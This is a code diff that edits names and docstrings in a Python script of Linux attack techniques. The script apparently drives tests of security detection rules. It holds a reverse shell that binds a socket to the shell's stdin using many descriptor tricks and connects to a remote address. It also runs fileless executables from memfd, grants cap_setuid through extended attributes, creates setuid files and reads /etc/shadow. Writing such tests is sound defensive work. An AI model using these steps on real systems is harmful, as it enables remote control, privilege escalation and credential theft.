@@ -1,4 +1,7 @@
-"""Attack steps that a shell cannot do. The first argument names a function, which gets the others."""
+"""Usage: techniques.py FUNCTION [ARGUMENT...]
+
+Attack steps that cannot be written in shell.
+"""
 import ctypes, errno, fcntl, mmap, os, socket, struct, sys
 
 REMOTE = ('203.0.113.9', 4711)
@@ -10,7 +13,7 @@ UNSHARE, MOUNT, LINKAT, RENAMEAT2, FANOTIFY_INIT, BPF = (97, 40, 37, 276, 262, 2
 
 
 def call(*arguments):
-    result = libc.syscall(*[ctypes.c_long(it) if isinstance(it, int) else it for it in arguments])
+    result = libc.syscall(*[ctypes.c_long(arg) if isinstance(arg, int) else arg for arg in arguments])
     if result < 0:
         raise OSError(ctypes.get_errno(), f'system call {arguments[0]} failed')
     return result
@@ -41,7 +44,7 @@ def remote(script):
 
 
 def serve_at(host, port, script):
-    """Runs a script in a private network, in which $HOST:$PORT sends `exit` to the first client."""
+    """Runs a script in a network namespace where $HOST:$PORT sends `exit` to the first client."""
     call(UNSHARE, 0x40000000)  # CLONE_NEWNET
     os.system(f'ip addr add {host}/32 dev lo; ip link set lo up')
     server = socket.create_server((host, int(port)))
@@ -54,39 +57,40 @@ def serve_at(host, port, script):
     os.wait()
 
 
-def shell_by(way):
-    """Starts a shell that reads from a socket. After descriptor 0 is closed, the next new one gets this number."""
+def shell_by(method):
+    """Starts a shell with a socket as stdin, by closing fd 0 so the next new descriptor reuses it."""
     fd = socket.create_connection(REMOTE).detach()
     left, right = socket.socketpair()
     server = socket.create_server((REMOTE[0], 0))
     client = socket.create_connection(server.getsockname())
-    own, submit = os.pidfd_open(os.getpid()), ring()
-    # The rule about redirections waits for both streams, so the way under test completes the pair.
-    if way.startswith(('dup', 'fcntl')):
+    pidfd, submit = os.pidfd_open(os.getpid()), ring()
+    # The redirection rule needs both streams. Redirect stdout first, so the method under test
+    # triggers it.
+    if method.startswith(('dup', 'fcntl')):
         os.dup2(fd, 1)
     os.close(0)
-    if way == 'dup':
+    if method == 'dup':
         libc.dup(fd)
-    elif way in ('dup2', 'dup3'):
-        os.dup2(fd, 0, inheritable=way == 'dup2')
-    elif way in ('fcntl', 'fcntl_cloexec'):
-        fcntl.fcntl(fd, fcntl.F_DUPFD if way == 'fcntl' else fcntl.F_DUPFD_CLOEXEC, 0)
-    elif way == 'socket':
+    elif method in ('dup2', 'dup3'):
+        os.dup2(fd, 0, inheritable=method == 'dup2')
+    elif method in ('fcntl', 'fcntl_cloexec'):
+        fcntl.fcntl(fd, fcntl.F_DUPFD if method == 'fcntl' else fcntl.F_DUPFD_CLOEXEC, 0)
+    elif method == 'socket':
         socket.create_connection(server.getsockname()).detach()
-    elif way == 'accept':
+    elif method == 'accept':
         server.accept()[0].detach()
-    elif way == 'pidfd_getfd':
-        call(438, own, fd, 0)
-    elif way == 'scm_rights':
+    elif method == 'pidfd_getfd':
+        call(438, pidfd, fd, 0)
+    elif method == 'scm_rights':
         socket.send_fds(left, [b'x'], [fd])
         socket.recv_fds(right, 1, 1)
-    elif way == 'io_uring':
+    elif method == 'io_uring':
         submit(13, 0, server.fileno(), 0, 0)  # accept
-    elif way == 'socketpair':
+    elif method == 'socketpair':
         libc.dup(left.fileno())
     client.close()
     os.set_inheritable(0, True)
-    os.execlp('sh', 'sh', '-i' if way == 'socketpair' else '-s')
+    os.execlp('sh', 'sh', '-i' if method == 'socketpair' else '-s')
 
 
 def fast_open():
@@ -94,7 +98,7 @@ def fast_open():
 
 
 def multipath():
-    """Uses TCP on kernels without MPTCP."""
+    """Falls back to TCP on kernels without MPTCP."""
     socket.socket(proto=262 if os.path.exists('/proc/sys/net/mptcp') else 0).connect(REMOTE)
 
 
@@ -102,7 +106,7 @@ def link_unnamed(path):
     try:
         fd = os.open('/', os.O_TMPFILE | os.O_WRONLY)
     except OSError as error:
-        # Overlays have no O_TMPFILE before Linux 6.10.
+        # overlayfs doesn't support O_TMPFILE before Linux 6.10.
         if error.errno != errno.EOPNOTSUPP:
             raise
         call(MOUNT, b'none', os.path.dirname(path).encode(), b'tmpfs', 0, None)
@@ -115,7 +119,7 @@ def exchange(first, second):
 
 
 def creat(path):
-    """arm64 has no such system call; its C library uses openat."""
+    """arm64 has no creat syscall, so fall back to libc, which uses openat."""
     assert (libc.creat(path.encode(), 0o755) if IS_ARM64 else call(85, path.encode(), 0o755)) >= 0
 
 
@@ -124,21 +128,21 @@ def fanotify():
 
 
 def give_capability(path):
-    """Does what `setcap cap_setuid+ep` does."""
+    """Equivalent to `setcap cap_setuid+ep`."""
     revision_2_effective, cap_setuid = 0x02000001, 1 << 7
     os.setxattr(path, 'security.capability', struct.pack('<5I', revision_2_effective, cap_setuid, 0, 0, 0))
 
 
 def load_bpf():
-    """Loads a socket filter that returns 0, and attaches it to nothing."""
+    """Loads a socket filter that returns 0, without attaching it."""
     code = ctypes.create_string_buffer(struct.pack('<QQ', 0xb7, 0x95))
-    licence = ctypes.create_string_buffer(b'GPL')
-    attributes = struct.pack('IIQQ', 1, 2, ctypes.addressof(code), ctypes.addressof(licence))
+    license_name = ctypes.create_string_buffer(b'GPL')
+    attributes = struct.pack('IIQQ', 1, 2, ctypes.addressof(code), ctypes.addressof(license_name))
     call(BPF, 5, attributes, len(attributes))  # BPF_PROG_LOAD
 
 
-def program_in(fd):
-    """Writes a program into a file, and returns a path by which it can be started."""
+def write_executable(fd):
+    """Writes an executable to `fd` and returns a path that can be passed to exec."""
     os.write(fd, open('/bin/true', 'rb').read())
     os.dup2(os.open(f'/proc/self/fd/{fd}', os.O_RDONLY), fd)
     return f'/proc/self/fd/{fd}'
@@ -146,11 +150,11 @@ def program_in(fd):
 
 def load_memfd():
     loader = '/lib/ld-linux-aarch64.so.1' if IS_ARM64 else '/lib64/ld-linux-x86-64.so.2'
-    os.execl(loader, 'x', program_in(os.memfd_create('x')))
+    os.execl(loader, 'x', write_executable(os.memfd_create('x')))
 
 
 def run_unnamed():
-    os.execl(program_in(os.open('.', os.O_TMPFILE | os.O_WRONLY, 0o700)), 'x')
+    os.execl(write_executable(os.open('.', os.O_TMPFILE | os.O_WRONLY, 0o700)), 'x')
 
 
 def read_as(name):
@@ -158,16 +162,16 @@ def read_as(name):
     os.wait() if os.fork() else open('/etc/shadow')
 
 
-def setuid_by(way):
-    """Creates an empty file with the setuid bit. Uses fchmodat on kernels without fchmodat2."""
-    if way == 'open':
-        os.open(way, os.O_CREAT, 0o4755)
-    elif way == 'mknod':
-        os.mknod(way, 0o104755)
+def setuid_by(method):
+    """Creates an empty setuid file. Falls back to fchmodat on kernels without fchmodat2."""
+    if method == 'open':
+        os.open(method, os.O_CREAT, 0o4755)
+    elif method == 'mknod':
+        os.mknod(method, 0o104755)
     else:
-        os.mknod(way)
-        if libc.syscall(452, AT_FDCWD, way.encode(), 0o4755, 0):
-            os.chmod(way, 0o4755)
+        os.mknod(method)
+        if libc.syscall(452, AT_FDCWD, method.encode(), 0o4755, 0):
+            os.chmod(method, 0o4755)
 
 
 globals()[sys.argv[1]](*sys.argv[2:])
